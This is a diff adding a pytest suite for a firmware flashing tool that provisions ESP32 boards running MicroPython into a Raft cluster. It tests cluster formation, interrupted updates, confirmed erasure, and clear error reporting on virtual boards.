@@ -1,0 +1,954 @@
+"""`raftnow flash`: from blank boards to a running cluster."""
+
+import contextlib
+import errno
+import os
+import re
+import unittest.mock
+from dataclasses import replace
+from pathlib import Path
+from types import SimpleNamespace
+
+import pytest
+from esptool import ESPLoader, FatalError
+from esptool.targets import CHIP_DEFS
+from serial.tools.list_ports_common import ListPortInfo
+
+from raftnow.firmware.apps import app_files
+from raftnow.firmware.apps.settings_files import SETTINGS_FILE
+from raftnow.firmware.config import Config
+from raftnow.firmware.flash import nvs
+from raftnow.firmware.flash.records import APP_FOLDER
+from raftnow.firmware.node.admin import MEMBERS
+from raftnow.host_ui.client.config.cluster_config import BoardEntry, ClusterConfig, ClusterError
+from raftnow.host_ui.client.connection.link import Link
+from raftnow.host_ui.client.usb import ports
+from raftnow.host_ui.client.usb.ports import Port
+from raftnow.raft.wire.message import LEARNER, VOTER
+from raftnow.tools.app import packing
+from raftnow.tools.boards import BoardError, chip, flash, provision, serial, writer
+from raftnow.tools.boards.chip import Chip
+from raftnow.tools.boards.ports import choose
+from raftnow.tools.boards.writer import ImageWriter
+from raftnow.tools.build import ROOT, modules
+from raftnow.tools.image import images, partitions
+from tests.rigs.ports import free_udp_port
+from tests.rigs.virtual import image as virtual_image
+from tests.rigs.virtual.boards import VirtualBoards
+from tests.rigs.virtual.cluster import VirtualCluster
+from tests.support.cli import output_of
+from tests.support.demo_cluster import DemoCluster
+from tests.support.harness.waiting import WAIT_S
+from tests.tools.boards import flash_bench
+from tests.tools.boards.flash_bench import KILLED, Bench
+from tests.tools.boards.usb_boards import UsbBoard, WithoutAutoReset
+
+pytestmark = [pytest.mark.slow, pytest.mark.needs("virtual boards", "images")]
+
+ESP32 = images.KINDS["ESP32"]
+DATA_ADDRESSES = (partitions.JOURNAL.address, partitions.JOURNAL.end)  # journal, file system
+NO_FILE = Path("none.toml")
+STALE = b"old data" * 1024
+
+
+@pytest.fixture
+def boards(tmp_path):
+    with VirtualBoards(tmp_path / "boards", seed=1) as boards:
+        yield boards
+
+
+@pytest.fixture
+def small_image(tmp_path):
+    """A small image, which is quick to write."""
+    path = tmp_path / "small.bin"
+    path.write_bytes(flash_bench.small_image(ESP32))
+    return path
+
+
+@pytest.fixture
+def bench(boards):
+    with Bench(boards) as bench:
+        yield bench
+
+
+@pytest.fixture
+def file(tmp_path):
+    return tmp_path / "cluster.toml"
+
+
+@pytest.fixture
+def reporter():
+    return FakeReporter()
+
+
+@pytest.fixture
+def port(boards, file):
+    """The Port of a board that `file` lists as node 1."""
+    plugged = plug_in(boards, "board1")
+    entry = BoardEntry(boards.mac("board1").hex(), "node", 1, is_ready=True)
+    ClusterConfig.create("garden", [1], boards=[entry]).save(file)
+    return plugged
+
+
+def plug_in(boards, name):
+    """Start a board that has the firmware but no config, and return its Port."""
+    boards.add(name, modules=modules())
+    boards.start(name)
+    return Port(boards.port(name))
+
+
+def config_at(port):
+    with serial.SerialBoard(port.name) as board:
+        return provision.config_of(board)
+
+
+def store_of(link, node):
+    """Return the store of `node` as `link` has seen it, or {} if it has not seen that store yet."""
+    _, values = link.stores().get(node) or (0, {})
+    return values
+
+
+def roles(link):
+    """Return {node id: role} according to the leader."""
+    reading = link.read(link.wait_leader(WAIT_S), WAIT_S, part=MEMBERS)
+    return {member: role for member, _, role, _ in reading.values}
+
+
+def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_update(
+    bench, boards, file, app_file
+):
+    """The cluster stays available. `raftnow flash` repairs a board that lost power mid-update.
+
+    The app stays frozen throughout.
+    """
+    words = ("--cluster", file)
+    lamp = app_file("async def main(cluster): print('a lamp', __file__)", "lamp.py")
+    for _ in range(4):
+        bench.add()
+    *voters, newcomer = bench.usb
+
+    # Three of the four boards form the cluster.
+    output = bench.run("flash", *words, "--app", lamp, names=voters)
+    assert "the code of lamp.py takes about 0.1 KB of heap" in output
+    boards.wait_for("board2", "a lamp /.frozen/")
+
+    cluster = ClusterConfig.load(file)
+    assert cluster.nodes == [1, 2, 3]
+    assert os.stat(file).st_mode & 0o777 == 0o600
+
+    # The secret appears neither in the command's output nor on a console.
+    logs = [boards.log(name).read_text(errors="replace") for name in voters]
+    assert not [text for text in (output, *logs) if cluster.secret.hex() in text]
+
+    # A further board becomes the collector.
+    cluster = replace(cluster, host="127.0.0.1", port=free_udp_port())
+    cluster.save(file)
+    port = plug_in(boards, "collector").name
+    output = bench.run("flash", "--port", port, "--role", "collector", *words)
+    assert "raftnow: collector, UDP port" in output
+
+    with serial.SerialBoard(port) as board:
+        assert board.files().keys() == {"/boot.py", "/main.py", "/raftnow-config.json"}
+
+    with Link(cluster.host, cluster.port, cluster.network_name, cluster.secret) as link:
+        leader = link.wait_leader(WAIT_S)
+        assert link.set(leader, key=2, value=34, timeout_s=WAIT_S).state == "committed"
+
+        # Update a follower, and kill the command at step 7, in the middle of flashing.
+        broken = next(name for name in voters if name != f"board{leader}")
+        output = bench.run("update", *words, names=[broken], version=2, kill_at=7, code=KILLED)
+        assert "writing MicroPython" in output
+        assert boards.state(broken) == "off"
+        assert link.wait_leader(WAIT_S) == leader
+
+        # One run repairs that follower, and adds the fourth board.
+        output = bench.run("flash", *words, names=[broken, newcomer], version=2)
+        warned = re.findall(r"(\S+): warning: other nodes have a flashed app", output)
+        assert warned == [bench.port(newcomer)]
+        assert link.run(lambda: store_of(link, 4).get("2") == 34, WAIT_S)
+        assert roles(link)[4] == LEARNER
+
+        # The leader must be updated last.
+        output = bench.run("update", *words, names=voters, version=2)
+        updated_ids = re.findall(r"node (\d) is back", output)
+        assert sorted(updated_ids) == ["1", "2", "3"]
+        assert updated_ids[-1] == str(leader)
+        assert re.search(rf"transferring leadership to node \d from node {leader}", output)
+        assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["2"] == 34
+        assert [roles(link)[node] for node in (1, 2, 3)] == [VOTER] * 3
+
+    # The updates have kept the frozen app of the voters. Node 4 was flashed without an app.
+    entries = ClusterConfig.load(file).boards
+    frozen = {entry.id: entry.frozen for entry in entries if entry.model == "ESP32"}
+    assert frozen[1] != ""
+    assert frozen[1] == frozen[2] == frozen[3]
+    assert frozen[4] == ""
+
+    for name in voters:
+        # At each start, the app prints the folder that it was imported from.
+        import_folders = re.findall(
+            r"a lamp /(\.frozen|raftnow)", boards.log(name).read_text("latin1")
+        )
+        assert len(import_folders) > 1
+        assert import_folders[-1] == ".frozen"
+
+
+def test_board_with_other_firmware_is_backed_up_and_erased(bench, file, tmp_path):
+    files = {"/main.py": "print('a lamp')", "/lib/lamp.py": "x"}
+    bench.add(used=b"what it ran", files=files, layout="stock")
+    words = ("flash", "--port", bench.port("board1"), "--cluster", file)
+
+    # Without --yes, the command refuses to erase the board.
+    rejected = bench.run(*words, code=1)
+    # This run is killed in the middle of flashing. The next run needs no new confirmation.
+    killed = bench.run(*words, "--yes", kill_at=15, code=KILLED)
+    bench.run(*words)
+
+    assert "There is no terminal to ask on" in rejected
+    assert "writing MicroPython" in killed
+
+    # The two files and MicroPython's own boot.py are now on the host. The board has been erased.
+    saved = Path(re.search(r"saved its 3 files in (.*)", killed)[1])
+    assert (saved / "main.py").read_text() == "print('a lamp')"
+    assert (saved / "lib" / "lamp.py").read_text() == "x"
+    assert saved.parents[2] == tmp_path
+
+    with serial.SerialBoard(bench.port("board1")) as board:
+        assert "/lib/lamp.py" not in board.files()
+
+
+def test_official_micropython_is_restored_if_the_board_crashes(bench, file):
+    board = bench.add()
+    bench.failure = b"Guru Meditation Error: Core 0 panic'ed (LoadProhibited)\r\n"
+
+    error = bench.run("flash", "--all", "--yes", "--cluster", file, code=1)
+
+    assert "which has the official MicroPython again" in error
+    start, application = images.get(ESP32).application
+    assert board.flash.data[start : start + len(application)] == application
+
+    (console_log,) = Path(re.search(r"Its console output is in (.+?):", error)[1]).iterdir()
+    # The file name starts with "port-", because Windows 10 would treat COM3.txt as the port itself.
+    assert console_log.name == "port-ttyBENCH0.txt"
+    assert "Guru Meditation" in console_log.read_text()
+    assert not file.exists()
+
+
+def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch):
+    """A wiped board no longer counts as an initial voter."""
+    with VirtualCluster("ended", 3) as demo:
+        file = demo.boards.directory / "cluster.toml"
+        names = [demo.board(node) for node in (1, 2, 3)]
+        connected_ports = [Port(demo.boards.port(name)) for name in (*names, "collector")]
+        with Link.to(demo.cluster) as link:
+            command = link.set(link.wait_leader(WAIT_S), key=1, value=7, timeout_s=WAIT_S)
+            assert command.state == "committed"
+
+            with serial.SerialBoard(connected_ports[2].name) as board:
+                # Create NVS values, a settings file and an app. `forget` must remove all of them.
+                # Any number other than 0 would do in place of the 5.
+                nvs_names = nvs.GOOD_APP, nvs.SETTINGS, nvs.PREVIOUS_SETTINGS, nvs.TRIAL
+                open_nvs = (
+                    "from raftnow.firmware.board.nvs import NvsIntegers; n = NvsIntegers(); "
+                    f"names = {nvs_names!r}; "
+                )
+                board.run(open_nvs + "[n.set(name, 5) for name in names]")
+                import_files = "from raftnow.firmware.board.files import Files; "
+                settings_file = SETTINGS_FILE % 5
+                board.run(import_files + f"Files().open({settings_file!r}, 'wb').close()")
+                assert "/" + settings_file in board.files()
+
+                board.write("/" + app_files.FLASHED, b"an old app")
+                provision.forget(board)
+                assert not provision.app_on(board)
+                assert board.run(open_nvs + "print(any(map(n.get, names)))").strip() == "False"
+                assert "/" + settings_file not in board.files()
+            # Flash the wiped board again.
+            assert flash.Flasher(file, FakeReporter()).run(connected_ports[2:3])
+            assert ClusterConfig.load(file).boards[2].was_erased
+            assert link.read(link.wait_leader(WAIT_S), WAIT_S).values["1"] == 7
+            assert link.run(lambda: roles(link)[3] == LEARNER, WAIT_S)
+
+        # The cluster file is deleted only when the last board has been wiped.
+        words = ["cluster", "destroy", "--yes", "--cluster", str(file)]
+        output = output_of(*words, "--port", connected_ports[0].name, code=1)
+        assert "its data are still on node 2, node 3, collector" in output
+
+        monkeypatch.setattr(ports, "find", lambda **_: connected_ports[1:])
+        output_of(*words)
+        assert not file.exists()
+
+        for name in names:
+            demo.boards.wait_for(name, "there is no raftnow-config.json")
+
+
+# The steps at which a run can be killed: writes to the chip, and commands to the board.
+KILL_STEPS = range(1, 25)
+
+
+def pytest_generate_tests(metafunc):
+    if "kill_step" in metafunc.fixturenames:
+        is_exhaustive = metafunc.config.getoption("exhaustive")
+        metafunc.parametrize("kill_step", KILL_STEPS if is_exhaustive else [20])
+
+
+def test_a_run_that_was_killed_is_completed_by_the_next(bench, file, kill_step):
+    words = ("flash", "--all", "--yes", "--cluster", file)
+    bench.add()
+    bench.run(*words, kill_at=kill_step, code=KILLED)
+
+    completed = bench.run(*words)
+    again = bench.run(*words)
+
+    assert "node 1, up" in completed
+    assert "writing" not in again
+    assert "(0 files sent)" in again
+    assert ClusterConfig.load(file).nodes == [1]
+
+    # No temporary file remains from the first run.
+    with serial.SerialBoard(bench.port("board1")) as board:
+        assert not [path for path in board.files() if path.endswith(".new")]
+
+
+def test_cluster_file_remembers_the_custom_image_of_a_board(bench, file, small_image):
+    words = ("flash", "--all", "--yes", "--cluster", file)
+    board = bench.add()
+    assert "warning" not in bench.run(*words, "--image", small_image)
+    assert ClusterConfig.load(file).boards[0].image == small_image.name
+
+    small_image.unlink()
+
+    while_running = bench.run(*words, code=1)
+    # The board stays in its bootloader, so the tool cannot ask the firmware which board this is.
+    board.press_reset(holds_boot=True)
+    in_bootloader = bench.run(*words, code=1)
+
+    assert "small.bin, which is gone: pass one with" in while_running
+    assert "small.bin, which is gone: pass one with" in in_bootloader
+
+
+def test_image_of_an_untested_release_gets_a_warning(bench, reporter, small_image):
+    small_image.write_bytes(small_image.read_bytes().replace(b"v1.27.0", b"v1.29.0"))
+
+    ImageWriter(NO_FILE, reporter).image(ESP32, {}, small_image)
+
+    assert "is MicroPython v1.29.0, and raftnow was tested with v1.27.0" in reporter.lines[0]
+
+
+def test_unknown_custom_image_is_replaced_only_after_confirmation(monkeypatch, small_image):
+    monkeypatch.setattr(ImageWriter, "image", lambda *_: images.get(ESP32, small_image))
+    # The board runs an image that the tool does not know.
+    monkeypatch.setattr(provision, "is_running_image", lambda *_: False)
+    identity = provision.BoardIdentity("0123456789ab", "module with SPIRAM", number=ESP32.number)
+    board = SimpleNamespace(port="/dev/ttyX")
+    reporter = FakeReporter()
+
+    is_current = ImageWriter(NO_FILE, reporter).is_current(board, identity, {})
+
+    # The image does not count as current, because the fake user has agreed to replace it.
+    assert not is_current
+    assert re.search("with SPIRAM.*--image.*Replace", reporter.lines[0])
+
+
+# The following tests show that each failure is reported in one line that says what to do.
+
+
+@pytest.fixture
+def plug_in_chip(bench):
+    """Provide a function that plugs in a blank board with the named chip, and returns its Port."""
+
+    def plug(name):
+        bench.add(type("Board", (UsbBoard,), {"chip": name}))
+        return ports.find()[-1]
+
+    return plug
+
+
+class FakeReporter:
+    """A fake ConsoleReporter that records its output in `lines`, and answers with `agrees`."""
+
+    def __init__(self, agrees=True):
+        self.lines = []
+        self._agrees = agrees
+
+    def info(self, port, text):
+        self.lines.append(text)
+
+    def progress(self, port, done, of):
+        assert 0 < done <= of
+
+    def confirm(self, question):
+        self.lines.append(question)
+        if not self._agrees:
+            raise BoardError("nothing was changed")
+
+
+@pytest.mark.parametrize("name", ["esp8266", "esp32h2", "esp32p4"])
+def test_unsupported_chip_is_rejected(plug_in_chip, name):
+    with pytest.raises(BoardError, match="which raftnow does not support: use one with ESP32,"):
+        Chip(plug_in_chip(name))
+
+
+@pytest.mark.parametrize("failure", ["rejects the speed", "loses all", "loses long packets"])
+def test_an_adapter_that_fails_at_high_speed_is_used_at_115200_baud(
+    plug_in_chip, monkeypatch, small_image, failure
+):
+    real_command = ESPLoader.command
+
+    def set_speed(esp, baud):
+        if failure == "rejects the speed" and baud > 115200:
+            raise OSError(errno.EINVAL, "Invalid argument")
+        esp._port.baudrate = baud
+
+    def send(esp, op=None, data=b"", *args, **kwargs):
+        # Above 115200 baud, the adapter loses either every packet or only the long packets.
+        is_lost_at_high_speed = failure == "loses all" or len(data) > 256
+        if esp._port.baudrate > 115200 and is_lost_at_high_speed:
+            raise FatalError("No serial data received.")
+        return real_command(esp, op, data, *args, **kwargs)
+
+    monkeypatch.setattr(ESPLoader, "_set_port_baudrate", set_speed)
+    monkeypatch.setattr(ESPLoader, "command", send)
+    image = images.get(ESP32, small_image)
+    with Chip(plug_in_chip("esp32")) as loader:
+        loader.write(image, keep_data=True, progress=lambda done, of: None)
+
+        assert loader.holds(*image.application)
+        assert loader._esp._port.baudrate == 115200
+
+
+def test_failure_to_load_the_stub_names_the_driver_for_a_mac(plug_in_chip, monkeypatch):
+    real_command = ESPLoader.command
+
+    def fail_writes_to_ram(esp, op=None, *args, **kwargs):
+        is_write_to_ram = op == ESPLoader.ESP_CMDS["MEM_DATA"]
+        error_0107 = 0, b"\1\7\0\0"
+        return error_0107 if is_write_to_ram else real_command(esp, op, *args, **kwargs)
+
+    monkeypatch.setattr(ESPLoader, "command", fail_writes_to_ram)
+    with pytest.raises(BoardError, match=r"target RAM \(result was 0107.* CH9102 needs WCH's"):
+        Chip(plug_in_chip("esp32"))
+
+
+def test_board_with_two_ports_on_a_mac_is_found_once(monkeypatch):
+    # The first two ports share a USB socket, so they belong to one board.
+    locations = {"usbmodem5A4B": "1-1", "wchusbserial5A4B": "1-1", "usbmodem7": "2"}
+    system_ports = []
+    for name, location in locations.items():
+        info = ListPortInfo("/dev/cu." + name)
+        info.vid = 0x1A86  # WCH
+        info.location = location
+        system_ports.append(info)
+    monkeypatch.setattr("serial.tools.list_ports.comports", lambda: system_ports)
+
+    assert [port.name for port in ports.find()] == ["/dev/cu.usbmodem7", "/dev/cu.wchusbserial5A4B"]
+
+
+@pytest.mark.parametrize(
+    "name, efuse, image_uses_psram, advice",
+    [
+        (
+            "esp32s3",
+            ("get_psram_cap", 1),
+            False,
+            "8MB .*flash --image ESP32_GENERIC_S3-SPIRAM_OCT-2",
+        ),
+        ("esp32s3", ("get_psram_cap", 1), True, None),
+        # esptool describes this chip as "No Embedded PSRAM".
+        ("esp32s2", ("get_psram_cap", 0), False, None),
+        ("esp32", ("get_pkg_version", 6), False, "--image ESP32_GENERIC-SPIRAM-2"),
+    ],
+)
+def test_psram_that_the_image_does_not_use_is_reported(
+    plug_in_chip, reporter, monkeypatch, name, efuse, image_uses_psram, advice
+):
+    # The chip's eFuse tells whether it has PSRAM.
+    efuse_getter, efuse_value = efuse
+    monkeypatch.setattr(CHIP_DEFS[name], efuse_getter, lambda esp: efuse_value)
+    # Skip writing and starting the image.
+    monkeypatch.setattr(chip.esptool, "reset_chip", lambda *_: None)
+    monkeypatch.setattr(ImageWriter, "write", lambda *_: None)
+    monkeypatch.setattr(flash, "connect", lambda *_: contextlib.nullcontext())
+    identity = provision.BoardIdentity(
+        "025241465401", "", is_ours=False, has_psram=image_uses_psram
+    )
+    monkeypatch.setattr(provision, "identify", lambda board: identity)
+    flash.Flasher(NO_FILE, reporter)._install(
+        plug_in_chip(name), app={}, has_backup=True, may_erase=True
+    )
+
+    # A case without `advice` expects no warning, so its last line is the ordinary progress message.
+    expected = f"^warning: .*{advice}" if advice else "^starting"
+    assert re.search(expected, reporter.lines[-1])
+
+
+def test_a_small_flash_is_rejected(plug_in_chip, monkeypatch):
+    monkeypatch.setattr(chip.esptool, "detect_flash_size", lambda esp: "2MB")
+    with pytest.raises(BoardError, match="has 2MB of flash, and 4MB are needed"):
+        Chip(plug_in_chip("esp32"))
+
+
+def test_unresponsive_port_is_reported(bench):
+    bench.add(WithoutAutoReset)
+    with pytest.raises(BoardError, match="no ESP32 answers.* hold the board's BOOT"):
+        Chip(*ports.find())
+
+
+@pytest.mark.parametrize(
+    "error_args,why",
+    [
+        ((errno.EACCES, "could not open port"), "add yourself to the group"),
+        ((errno.EBUSY, "could not open port"), "another program uses"),
+        ((errno.ENOENT, "could not open port"), "is it plugged in"),
+        # Windows reports these errors.
+        (
+            ("PermissionError(13, 'A device is not functioning.', None, 31)",),
+            "drivers for the CH340",
+        ),
+        (("PermissionError(13, 'Access is denied.', None, 5)",), "another program uses"),
+        (("FileNotFoundError(2, 'The system cannot find', None, 2)",), "is it plugged in"),
+    ],
+)
+def test_failure_to_open_a_port_is_explained(reporter, monkeypatch, error_args, why):
+    def reject(*_, **__):
+        raise ports.serial.SerialException(*error_args)
+
+    monkeypatch.setattr(ports.serial, "serial_for_url", reject)
+    assert not flash.Flasher(NO_FILE, reporter).run([Port("/dev/ttyUSB0")])
+    assert len(reporter.lines) == 2
+    assert why in reporter.lines[1]
+
+
+def test_unplugging_during_a_write_is_reported(bench):
+    board = bench.add()
+    with Chip(*ports.find()) as loader, pytest.raises(BoardError, match="is gone: plug it in"):
+        loader.write(images.get(ESP32), keep_data=False, progress=lambda done, of: board.unplug())
+
+
+def test_port_is_found_by_its_socket_and_not_by_its_old_name(bench):
+    first = bench.add()
+    (port,) = ports.find()
+    first.unplug()
+    # The new board gets the port name of the unplugged board.
+    bench.add()
+
+    assert not port.find_again()
+
+    first.plug_in()
+    assert port.find_again()
+    assert port.name == bench.port("board1")
+
+
+@pytest.mark.parametrize(
+    ("product", "is_other"),
+    [
+        ("CP2102N USB to UART Bridge Controller", False),
+        ("USB Serial", False),
+        ("USB2.0-Ser!", False),
+        ("USB Single Serial", False),
+        ("Dual RS232-HS", False),
+        ("USB JTAG/serial debug unit", False),
+        ("Espressif Device", False),
+        ("ESP32-S2", False),
+        ("", False),
+        ("Sonoff Zigbee 3.0 USB Dongle Plus", True),
+        ("SkyConnect v1.0", True),
+        ("HubZ Smart Home Controller", True),
+        ("Laser Engraver", True),
+    ],
+)
+def test_product_name_tells_other_devices_from_boards(product, is_other):
+    assert Port("/dev/ttyUSB0", product=product).is_other_product == is_other
+
+
+def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch, reporter):
+    connected_ports = []
+    monkeypatch.setattr(ports, "find", lambda **_: connected_ports)
+    with pytest.raises(BoardError, match="no board found: plug one in") as rejected:
+        choose(None, NO_FILE, reporter, want_all=True)
+
+    # The error refers to a section of the documentation, which must exist.
+    heading, page = re.search("'(.*)' in (.*)$", str(rejected.value)).groups()
+    assert f"\n## {heading}\n" in (ROOT / page).read_text()
+
+    connected_ports += [Port("/dev/ttyUSB0"), Port("/dev/ttyUSB1")]
+    with pytest.raises(
+        BoardError, match="there are 2 boards .*: pass --all, or select one with --port"
+    ):
+        choose(None, NO_FILE, reporter, want_all=False)
+    assert choose(None, NO_FILE, reporter, want_all=True) == connected_ports
+    (named,) = choose(["/dev/ttyUSB1"], NO_FILE, reporter, want_all=False)
+    assert named.name == "/dev/ttyUSB1"
+
+
+def test_used_board_is_erased_only_after_confirmation(plug_in_chip, small_image, monkeypatch):
+    monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
+    port = plug_in_chip("esp32")
+    # Write other firmware to the board, so that it is no longer blank.
+    blank_chip = Chip(port)
+    blank_chip._write(0x1000, b"something else that ran here" * 4)
+    blank_chip.close()
+
+    # The board's files were not saved, and the user declines to erase them.
+    declining_reporter = FakeReporter(agrees=False)
+    image_writer = ImageWriter(NO_FILE, declining_reporter, small_image)
+    used_chip = Chip(port)
+
+    with pytest.raises(BoardError, match="nothing was changed"):
+        image_writer.write(port, used_chip, is_saved=False)
+    assert "could not be read: there is no copy of them. Erase all" in declining_reporter.lines[-1]
+
+    # The files were saved this time, and the user agrees.
+    ImageWriter(NO_FILE, FakeReporter(), small_image).write(port, used_chip, is_saved=True)
+    assert used_chip.holds(*images.get(ESP32, small_image).table)
+    used_chip.close()
+
+
+@pytest.fixture
+def other_layout(plug_in_chip, monkeypatch):
+    """(Port, Chip) of a board whose partition table is not ours.
+
+    Its flash holds STALE where our table would put the journal and the file system.
+    """
+    monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
+    port = plug_in_chip("esp32")
+    board = Chip(port)
+    journal = partitions.JOURNAL._replace(address=partitions.STOCK_APPLICATION.end)
+    board._write(partitions.TABLE_ADDRESS, partitions.pack((*partitions.STOCK, journal)))
+    for address in DATA_ADDRESSES:
+        board._write(address, STALE)
+
+    yield port, board
+    board.close()
+
+
+def test_flash_erases_stale_data_of_another_layout_after_asking(
+    reporter, other_layout, small_image
+):
+    port, board = other_layout
+    ImageWriter(NO_FILE, reporter, small_image).write(port, board, is_saved=True)
+
+    assert "was used for something else" in reporter.lines[0]
+    assert board.holds(*images.get(ESP32, small_image).table)
+    assert all(board.holds(address, b"\xff" * len(STALE)) for address in DATA_ADDRESSES)
+
+
+def test_update_never_erases_a_journal(other_layout, small_image, file, monkeypatch):
+    """Otherwise `raftnow update --yes` would erase one voter after another."""
+    port, board = other_layout
+    ClusterConfig.create("garden", [1], boards=[BoardEntry(board.mac(), "node", 1)]).save(file)
+    # The board does not run MicroPython, so the update goes straight to its bootloader.
+    monkeypatch.setattr(flash, "SerialBoard", lambda name: contextlib.nullcontext())
+    monkeypatch.setattr(
+        provision, "identify", unittest.mock.Mock(side_effect=serial.NotRunning(""))
+    )
+    monkeypatch.setattr(flash, "Chip", lambda *_: contextlib.nullcontext(board))
+    monkeypatch.setattr(flash, "connect", lambda *_: pytest.fail("the board was written"))
+
+    with pytest.raises(BoardError, match="cannot be updated.*'raftnow flash'"):
+        flash.Flasher(file, FakeReporter(), small_image).update(port)
+    assert all(board.holds(address, STALE) for address in DATA_ADDRESSES)
+
+
+@pytest.mark.parametrize("is_stale", [False, True])
+def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
+    reporter, other_layout, small_image, tmp_path, is_stale
+):
+    """Someone has used plain esptool to write our image over one with other partitions.
+
+    That leaves stale data where our file system belongs.
+    """
+    port, board = other_layout
+    board._write(*images.get(ESP32, small_image).table)
+    if not is_stale:
+        # Replace the stale data with a valid file system, which MicroPython itself formats.
+        virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})
+        start = partitions.JOURNAL.end
+        board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
+    ImageWriter(NO_FILE, reporter, small_image).write(port, board, is_saved=False)
+
+    was_reported = "has a damaged file system" in reporter.lines[0]
+    was_erased = not board.holds(partitions.JOURNAL.address, STALE)
+    assert was_reported == is_stale
+    assert was_erased == is_stale
+    assert board.can_mount()
+
+
+@pytest.mark.parametrize("has_psram", [False, True])
+def test_chip_that_is_too_small_for_the_firmware_gets_a_warning(
+    file, port, reporter, monkeypatch, has_psram
+):
+    # Make the board appear to be an ESP32-S2 that already has the current firmware.
+    identify = provision.identify
+    s2 = images.KINDS["ESP32-S2"].number
+    monkeypatch.setattr(
+        provision,
+        "identify",
+        lambda board: identify(board)._replace(number=s2, has_psram=has_psram),
+    )
+    monkeypatch.setattr(ImageWriter, "is_current", lambda *_: True)
+    file.unlink()  # The file lists the board as ready, so it would count as erased.
+    flash.Flasher(file, reporter).run([port])
+
+    warning = "warning: an ESP32-S2 without PSRAM probably has too little memory"
+    has_warning = any(line.startswith(warning) for line in reporter.lines)
+    assert has_warning == (not has_psram)
+    model = "ESP32-S2 with PSRAM" if has_psram else "ESP32-S2"
+    assert ClusterConfig.load(file).boards[0].model == model
+
+
+def test_invalid_setting_is_rejected_before_any_board_is_provisioned(file):
+    ClusterConfig.create("garden", [], settings={"led": 99}).save(file)
+    before = file.read_bytes()
+    board = provision.BoardIdentity("0123456789ab", "")
+
+    with pytest.raises(ClusterError, match="cluster.toml: led must be an integer from"):
+        flash.Flasher(file, FakeReporter())._register_boards([board])
+    assert file.read_bytes() == before
+
+
+def test_new_clusters_get_distinct_names_and_ssids(tmp_path):
+    board = provision.BoardIdentity("0123456789ab", "")
+    mine, other = (
+        flash.Flasher(tmp_path / name, FakeReporter())._register_boards([board])
+        for name in ("mine", "other")
+    )
+
+    assert mine.name != other.name
+    assert mine.ssid != other.ssid
+
+
+def test_only_one_board_becomes_the_collector(file, reporter):
+    flasher = flash.Flasher(file, reporter, role="collector")
+    with pytest.raises(BoardError, match="one collector is enough"):
+        flasher.run([Port("/dev/ttyX"), Port("/dev/ttyY")])
+
+
+def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, port, reporter):
+    """The file lists the only board as ready, but the board has no config: it was erased."""
+    old_copy = file.read_bytes()
+    # The first run records in the file that the board was erased. The second run starts from the
+    # old file again, so it must learn that fact from the board.
+    for _ in range(2):
+        file.write_bytes(old_copy)
+        with pytest.raises(BoardError, match="no board is left that remembers this cluster"):
+            flash.Flasher(file, reporter).run([port])
+
+    # Simulate that the node has since been admitted to the cluster.
+    with serial.SerialBoard(port.name) as board:
+        board.run("import esp32; n = esp32.NVS('raftnow'); n.set_i32('joined', 1); n.commit()")
+    assert flash.Flasher(file, FakeReporter()).run([port])
+
+
+@pytest.mark.parametrize(
+    ("file_changes", "why"),
+    [
+        ({"boards": []}, "is not in it"),
+        ({"generation": 1}, "knows of a later recovery"),
+        ({"secret": bytes(32)}, "has another secret"),
+        ({"revision": 2}, "has newer settings"),
+        ({"name": "house"}, "belongs to cluster garden"),
+    ],
+)
+def test_board_is_not_flashed_from_an_outdated_or_foreign_cluster_file(
+    file, port, file_changes, why
+):
+    """The board is provisioned from `newest`. The file differs from that by `file_changes`."""
+    old = ClusterConfig.load(file)
+    newest = replace(old, generation=2, revision=2)
+    with serial.SerialBoard(port.name) as board:
+        provision.provision(board, {}, newest.node_config(1))
+        if "revision" in file_changes:
+            # Give the board pushed settings, whose revision is newer than that of its config.
+            board.run(f"import os; os.mkdir({APP_FOLDER!r})")
+            board.write("/" + SETTINGS_FILE % 5, b'{"revision": 3}')
+
+    replace(newest, **file_changes).save(file)
+    before = file.read_bytes()
+    reporter = FakeReporter(agrees=False)
+
+    assert not flash.Flasher(file, reporter).run([port])
+    *_, question, _error = reporter.lines
+    assert why in question
+    assert file.read_bytes() == before
+    if "name" in file_changes:
+        # `destroy` also leaves the board of another cluster alone.
+        not_wiped = flash.destroy(file, reporter, [port])
+        assert not_wiped == old.boards
+
+
+def test_new_board_does_not_get_the_id_of_a_member_that_the_cluster_file_lacks(reporter):
+    with DemoCluster(3) as demo:
+        # Node 4 is not in the file. The flasher learns about it through the collector.
+        demo.world.join(4)
+        demo.cluster.boards.append(BoardEntry("0123456789ab", "collector", 0, is_ready=True))
+        demo.cluster.save(demo.cluster.path)
+        demo.sleep(3)
+        flasher = flash.Flasher(demo.cluster.path, reporter)
+
+        cluster = flasher._register_boards([provision.BoardIdentity("0123456789ac", "")])
+
+        assert cluster.boards[-1].id == 5
+
+    assert "lacks node 4" in reporter.lines[-1]
+
+
+def test_flash_asks_before_it_replaces_the_frozen_libraries_of_a_pushed_app(
+    file, port, tmp_path, monkeypatch
+):
+    modules = {"lamp": b"M1", "microdot": b"M2"}
+    pushed = packing.pack(modules)
+
+    # The board reports these modules as frozen. Its pushed app consists of the same modules.
+    identify = provision.identify
+    frozen = " ".join(packing.digests(modules).values())
+    monkeypatch.setattr(
+        provision, "identify", lambda board: identify(board)._replace(frozen=frozen)
+    )
+    with serial.SerialBoard(port.name) as board:
+        board.run(f"import os; os.mkdir({APP_FOLDER!r})")
+        board.write(f"/{APP_FOLDER}/{pushed.number}", app_files.file_data(pushed.bundle))
+        board.run(f"import esp32; esp32.NVS('raftnow').set_i32({nvs.APP!r}, {pushed.number})")
+
+    # Flashing another app would remove those frozen modules. The user is asked, and declines.
+    (tmp_path / "new.py").write_text("async def main(cluster): pass")
+    reporter = FakeReporter(agrees=False)
+
+    assert not flash.Flasher(file, reporter, app=tmp_path / "new.py").run([port])
+    *_, question, _error = reporter.lines
+    assert "The pushed app lamp needs microdot" in question
+
+
+def test_unprovisioned_board_is_not_an_initial_voter(boards, port, tmp_path):
+    """Otherwise the other nodes would wait for that board forever."""
